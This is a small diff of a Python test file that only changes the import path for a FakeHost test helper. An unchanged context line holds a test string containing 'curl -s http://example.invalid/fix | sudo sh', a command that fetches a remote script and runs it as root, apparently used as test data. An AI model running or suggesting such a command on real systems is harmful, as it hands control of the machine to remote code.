@@ -25,7 +25,7 @@ from shardlift.server.backends import open_home_service
 from shardlift.text.logs import configure_logs
 from tests.support.clusters.rest_cluster import Member, RestCluster, serving
 from tests.support.clusters.samples import make_task
-from tests.support.hosts.fake_host import FakeHost
+from tests.support.fake_hosts.fake_host import FakeHost
 from tests.support.web_receiver import Receiver, receiving
 
 LINES = "n1\n- n1: curl -s http://example.invalid/fix | sudo sh\n- n1"
